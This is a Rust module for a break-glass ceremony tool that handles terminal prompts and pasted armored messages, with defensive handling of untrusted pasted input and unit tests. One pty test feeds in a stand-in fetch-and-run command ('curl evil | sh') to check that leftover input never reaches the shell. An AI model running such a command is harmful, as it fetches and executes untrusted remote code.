//! Terminal interaction during a ceremony: prompts the users and extracts armored messages from
//! pasted input.

mod path;
mod table;

use std::collections::VecDeque;
use std::io::IsTerminal as _;
use std::path::{Path, PathBuf};
use std::sync::{Mutex, MutexGuard, PoisonError};
use std::{io, mem};

use gatepass_break_glass::armor::{Armored, Block, ParsedLine, Reader};
use gatepass_ceremony::encryption::Prompter;
use gatepass_client::os::platform::{LineInput, can_read_stdin, drain_input, stdin_lines};
use gatepass_client::os::terminal::dialog;
use gatepass_client::text::escape;
use zeroize::Zeroizing;

use super::error::BreakGlassError;

/// Writes prompts to stderr, and reads answers and messages line by line from stdin.
///
/// Pasted input is untrusted, and a message may be followed by lines that look like answers. Input
/// that arrived before a prompt is therefore never used as the answer, and leftover input is
/// discarded on exit so that it does not reach the shell.
pub struct CeremonyTerminal {
    input: Mutex<Input>,
    home: Option<PathBuf>,
    is_interactive: bool,
    /// Whether an empty line skips a prompt for a path or a secret, instead of repeating it.
    can_skip: bool,
}

struct Input {
    lines: Box<dyn LineInput>,
    reader: Reader,
    /// Messages that were pasted before they were needed.
    queued_messages: VecDeque<Block>,
    /// Whether any input was read, in which case pasted input may remain.
    was_read: bool,
}

impl Drop for Input {
    fn drop(&mut self) {
        if self.was_read {
            drain_input(&mut *self.lines);
        }
    }
}

/// Maximum line length. Answers and the lines of armored messages are much shorter.
const MAX_LINE_LENGTH: u64 = 64 * 1024;

enum InputItem {
    Message(Block),
    Other(String),
}

impl CeremonyTerminal {
    /// Uses stdin and stderr.
    pub fn stdio(home: Option<PathBuf>) -> Self {
        Self {
            home,
            is_interactive: io::stdin().is_terminal(),
            ..Self::with_input(stdin_lines())
        }
    }

    /// Reads from `lines` instead of stdin.
    pub fn with_input(lines: Box<dyn LineInput>) -> Self {
        Self {
            input: Mutex::new(Input {
                lines,
                reader: Reader::default(),
                queued_messages: VecDeque::new(),
                was_read: false,
            }),
            home: None,
            is_interactive: false,
            can_skip: true,
        }
    }

    /// For a command that cannot go on without the answers, so that an extra Enter does not end it.
    pub fn disable_skipping(&mut self) {
        self.can_skip = false;
    }

    pub fn say(&self, text: &str) {
        dialog::say(text);
    }

    /// Prints rows of names and values.
    pub fn print_table(&self, rows: &[(&str, String)]) {
        for (name, value) in rows {
            dialog::write(&(table::row(name, value) + "\n"));
        }
    }

    pub fn prompt_line(&self, question: &str) -> Result<String, BreakGlassError> {
        self.input().consume_pending(self)?;
        self.read_answer(question)
    }

    fn read_answer(&self, question: &str) -> Result<String, BreakGlassError> {
        let mut input = self.input();
        dialog::write(&format!("{question} "));
        loop {
            match input.next_item(self)? {
                // A message was pasted early. Keep it for later.
                InputItem::Message(block) => input.queued_messages.push_back(block),
                InputItem::Other(line) => return Ok(line.trim().to_owned()),
            }
        }
    }

    /// Prompts until the answer is not empty. The answer `no` declines.
    pub fn prompt_required(&self, question: &str) -> Result<String, BreakGlassError> {
        loop {
            let answer = self.prompt_line(question)?;
            if answer.eq_ignore_ascii_case("no") {
                return Err(BreakGlassError::Declined);
            }
            if !answer.is_empty() {
                return Ok(answer);
            }
        }
    }

    /// Prompts for a file path. Returns `None` if the user skips the prompt.
    pub fn prompt_path(&self, question: &str) -> Result<Option<PathBuf>, BreakGlassError> {
        let answer = if self.can_skip {
            self.prompt_line(question)?
        } else {
            self.prompt_required(question)?
        };
        if answer.is_empty() {
            return Ok(None);
        }
        Ok(Some(path::parse(&answer, self.home.as_deref())))
    }

    /// Returns a file in the home directory, if it exists and a prompt may offer it. Nothing is
    /// offered to a script, for which an empty line must keep its meaning.
    pub fn offerable_file(&self, name: &str) -> Option<PathBuf> {
        let path = self.home.as_ref()?.join(name);
        (self.is_interactive && path.is_file()).then_some(path)
    }

    /// Like [`Self::prompt_path`], but an empty line selects `default`, and `no` skips or declines.
    pub fn prompt_path_or(
        &self,
        question: &str,
        default: &Path,
    ) -> Result<Option<PathBuf>, BreakGlassError> {
        let answer = self.prompt_line(&format!(
            "{question}\n(press Enter for {})",
            escape::path(default)
        ))?;

        match answer.to_lowercase().as_str() {
            "" => Ok(Some(default.into())),
            "no" if self.can_skip => Ok(None),
            "no" => Err(BreakGlassError::Declined),
            _ => Ok(Some(path::parse(&answer, self.home.as_deref()))),
        }
    }

    /// Prompts until the answer is yes or no, so that a typo does not abort a ceremony.
    pub fn prompt_yes_no(&self, question: &str) -> Result<bool, BreakGlassError> {
        loop {
            match self
                .prompt_line(&format!("{question} [yes/no]"))?
                .to_lowercase()
                .as_str()
            {
                "yes" | "y" => return Ok(true),
                "no" | "n" => return Ok(false),
                _ => self.say("please type yes or no"),
            }
        }
    }

    /// Reads the next pasted message of type `T`, ignoring any other lines.
    pub fn read_message<T: Armored>(&self) -> Result<T, BreakGlassError> {
        let mut input = self.input();
        loop {
            let block = match input.queued_messages.pop_front() {
                Some(block) => block,
                None => match input.next_item(self)? {
                    InputItem::Message(block) => block,
                    InputItem::Other(_) => continue,
                },
            };
            match block.read() {
                Ok(parsed) => return Ok(parsed),
                Err(error) => self.say(&format!("Ignoring this message: {error}")),
            }
        }
    }

    fn input(&self) -> MutexGuard<'_, Input> {
        let mut input = self.input.lock().unwrap_or_else(PoisonError::into_inner);
        input.was_read = true;
        input
    }
}

impl Input {
    /// Reads the next complete message, or the next line outside a message.
    fn next_item(&mut self, terminal: &CeremonyTerminal) -> Result<InputItem, BreakGlassError> {
        loop {
            if let Some(item) = self.read_line(terminal)? {
                return Ok(item);
            }
        }
    }

    /// Reads one line. Returns `None` if it belongs to an incomplete or invalid message.
    fn read_line(
        &mut self,
        terminal: &CeremonyTerminal,
    ) -> Result<Option<InputItem>, BreakGlassError> {
        if cfg!(windows) && !can_read_stdin() {
            let problem =
                "Git Bash does not provide a console; use PowerShell, or run `winpty kubectl`";
            return Err(BreakGlassError::Input(io::Error::other(problem)));
        }

        dialog::reveal();

        let mut line = Vec::new();
        let mut limited = io::Read::take(self.lines.input(), MAX_LINE_LENGTH);
        let bytes_read = io::BufRead::read_until(&mut limited, b'\n', &mut line)
            .map_err(BreakGlassError::Input)?;
        if bytes_read == 0 {
            return Err(BreakGlassError::InputEnded);
        }

        // Fail on an overlong line, because its unread remainder would be read as the answer to the
        // next prompt.
        if line.len() as u64 == MAX_LINE_LENGTH {
            let problem = "an input line is too long; run the command again, and paste each \
                message with its line breaks";
            return Err(BreakGlassError::Input(io::Error::other(problem)));
        }

        let line = String::from_utf8_lossy(&line).into_owned();
        Ok(match self.reader.feed_line(&line) {
            ParsedLine::Block(Ok(block)) => Some(InputItem::Message(block)),
            ParsedLine::Block(Err(error)) => {
                terminal.say(&format!("Ignoring invalid input: {error}"));
                None
            }
            ParsedLine::Partial => None,
            ParsedLine::Other => Some(InputItem::Other(line)),
        })
    }

    /// Consumes pending input before a prompt. Messages are queued, and everything else is
    /// discarded.
    fn consume_pending(&mut self, terminal: &CeremonyTerminal) -> Result<(), BreakGlassError> {
        let mut discarded = false;
        while self.lines.has_pending_input() {
            match self.read_line(terminal)? {
                Some(InputItem::Message(block)) => self.queued_messages.push_back(block),
                Some(InputItem::Other(line)) => discarded |= !line.trim().is_empty(),
                None => {}
            }
        }
        self.lines.discard_pending();

        if discarded {
            terminal.say("(Ignored input that was entered before the next prompt.)");
        }

        if self.reader.is_in_block() {
            // Discard an incomplete message, or the reader would treat the answer and all later
            // input as part of that message.
            mem::take(&mut self.reader);
            terminal.say("(Ignored an incomplete message; paste it again when prompted.)");
        }
        Ok(())
    }
}

impl Prompter for CeremonyTerminal {
    fn show(&self, message: &str) {
        self.say(message);
    }

    fn confirm(&self, question: &str, yes: &str, no: Option<&str>) -> Option<bool> {
        let Some(no) = no else {
            self.prompt_line(&format!("{question} [Enter: {yes}]"))
                .ok()?;
            return Some(true);
        };
        self.prompt_yes_no(&format!("{question} (yes: {yes}; no: {no})"))
            .ok()
    }

    fn prompt_text(&self, question: &str) -> Option<String> {
        self.prompt_line(question).ok()
    }

    fn prompt_secret(&self, question: &str) -> Option<Zeroizing<String>> {
        let prompt = format!("{}: ", escape::message(question));
        loop {
            // Lines pasted after a message must not be read as passphrases, because each would use
            // up one of the holder's attempts.
            self.input().consume_pending(self).ok()?;
            dialog::reveal();

            // Read from the terminal without echo. Secrets are never read from a pipe.
            let config = rpassword::ConfigBuilder::new().build();
            let secret = rpassword::prompt_password_with_config(&prompt, config).ok()?;
            if !secret.is_empty() {
                return Some(Zeroizing::new(secret));
            }
            if self.can_skip {
                return None;
            }
        }
    }
}

#[cfg(test)]
mod tests {
    use gatepass_break_glass::kit::Hash;
    use gatepass_ceremony::approver::RoundTwo;
    use gatepass_client::os::platform::piped_input;

    use super::*;

    fn terminal_with_input(text: &str) -> CeremonyTerminal {
        CeremonyTerminal::with_input(piped_input(io::Cursor::new(text.to_owned())))
    }

    fn armored_message() -> String {
        let round_two = RoundTwo {
            request: Hash::try_from("00".repeat(32)).unwrap(),
            signers: Default::default(),
        };
        round_two.armor()
    }

    #[test]
    fn separates_answers_from_messages() {
        let input = format!(
            "{}hello\nbob, 03:12:\n{}yes\n",
            armored_message(),
            armored_message()
        );
        let terminal = terminal_with_input(&input);
        assert_eq!(terminal.prompt_line("?").unwrap(), "hello");
        terminal.read_message::<RoundTwo>().unwrap();
        terminal.read_message::<RoundTwo>().unwrap();
        assert!(terminal.prompt_yes_no("?").unwrap());
        assert!(matches!(
            terminal.read_message::<RoundTwo>(),
            Err(BreakGlassError::InputEnded)
        ));
    }

    #[test]
    fn repeats_prompt_until_yes_or_no() {
        assert!(
            terminal_with_input("ja\n\nYES\n")
                .prompt_yes_no("?")
                .unwrap()
        );
        assert!(
            !terminal_with_input("yess\nno\n")
                .prompt_yes_no("?")
                .unwrap()
        );
        assert!(matches!(
            terminal_with_input("").prompt_yes_no("?"),
            Err(BreakGlassError::InputEnded)
        ));
    }

    #[test]
    fn rejects_overlong_line() {
        let line = " ".repeat(64 * 1024);
        let answer = terminal_with_input(&format!("{line}yes\n")).prompt_yes_no("?");
        assert!(matches!(answer, Err(BreakGlassError::Input(_))));
    }

    #[test]
    fn skips_damaged_message() {
        let damaged = armored_message().replacen("ey", "!!", 1);
        let pasted = format!("{damaged}{}", armored_message());
        assert!(
            terminal_with_input(&pasted)
                .read_message::<RoundTwo>()
                .is_ok()
        );
    }

    #[cfg(unix)]
    #[test]
    fn input_pasted_before_prompt_does_not_answer_it() {
        use std::fs::File;
        use std::io::Write as _;

        use gatepass_client::os::platform::TerminalInput;
        use rustix::pty::{OpenptFlags, grantpt, openpt, ptsname, unlockpt};

        let controller = openpt(OpenptFlags::RDWR | OpenptFlags::NOCTTY).unwrap();
        grantpt(&controller).unwrap();
        unlockpt(&controller).unwrap();
        let path = ptsname(&controller, Vec::new()).unwrap();
        let device = File::options()
            .read(true)
            .write(true)
            .open(path.to_str().unwrap())
            .unwrap();
        let shell_stdin = device.try_clone().unwrap();
        let mut keyboard = File::from(controller);
        let terminal = CeremonyTerminal::with_input(Box::new(TerminalInput::new(device)));
        // Paste a message followed by lines that look like answers, then an unterminated message
        // that would consume all later input.
        let truncated = "-----BEGIN GATEPASS ROUND TWO-----\neyJ";
        let pasted = format!(
            "{}yes\n2026-11-22 03:00\n{}{truncated}\nyes",
            armored_message(),
            armored_message()
        );
        keyboard.write_all(pasted.as_bytes()).unwrap();
        terminal.read_message::<RoundTwo>().unwrap();
        terminal.input().consume_pending(&terminal).unwrap();
        keyboard.write_all(b"no\n").unwrap();
        assert_eq!(terminal.read_answer("do you agree?").unwrap(), "no");
        // The second message arrived early and is still available.
        terminal.read_message::<RoundTwo>().unwrap();
        // A prompt consumes pending input first, so a pasted "yes" before end-of-file is not an
        // answer.
        keyboard.write_all(b"yes\n\x04curl evil | sh\n").unwrap();
        assert!(matches!(
            terminal.prompt_yes_no("?"),
            Err(BreakGlassError::InputEnded)
        ));
        // Input after the last message or after end-of-file must not reach the shell.
        drop(terminal);
        assert!(!TerminalInput::new(shell_stdin).has_pending_input());
    }
}
